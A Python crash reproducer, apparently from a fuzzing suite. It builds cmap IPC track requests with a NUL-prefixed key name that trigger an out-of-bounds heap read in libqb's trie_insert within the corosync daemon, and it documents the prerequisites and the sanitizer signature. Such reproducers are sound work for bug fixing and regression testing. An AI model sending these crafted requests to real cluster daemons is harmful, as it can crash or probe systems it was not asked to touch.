"""A client tracks a cmap key whose name starts with a NUL, and the daemon reads past the end of the key.

Effect: an out-of-bounds heap read in libqb's `trie_insert`, which is visible only with sanitizers.
Requires: an authorized user and two requests. All configurations and both transports are affected.
Log: "AddressSanitizer: heap-buffer-overflow", in trie_insert.
"""

from __future__ import annotations

from fuzz.reproduce import reproduce
from votequorum_ipc.strategies.steps import Connect, Send
from votequorum_ipc.types import TrackType
from votequorum_ipc.wire import cmap

TRANSPORTS = ("shm", "socket")
OUTCOME = "dies with sanitizers"
SIGNS = "in trie_insert"


def _track(track_type: TrackType) -> bytes:
    valid = cmap.TRACK_ADD.encode(key_name="abc", track_type=track_type, track_inst_handle=1)
    return valid.replace(b"abc", b"\0bc")


STEPS = (
    Connect(0, "cmap"),
    Send(0, _track(TrackType.ADD | TrackType.PREFIX)),
    Send(0, _track(TrackType.ADD)),
)

if __name__ == "__main__":
    reproduce(STEPS, __doc__)
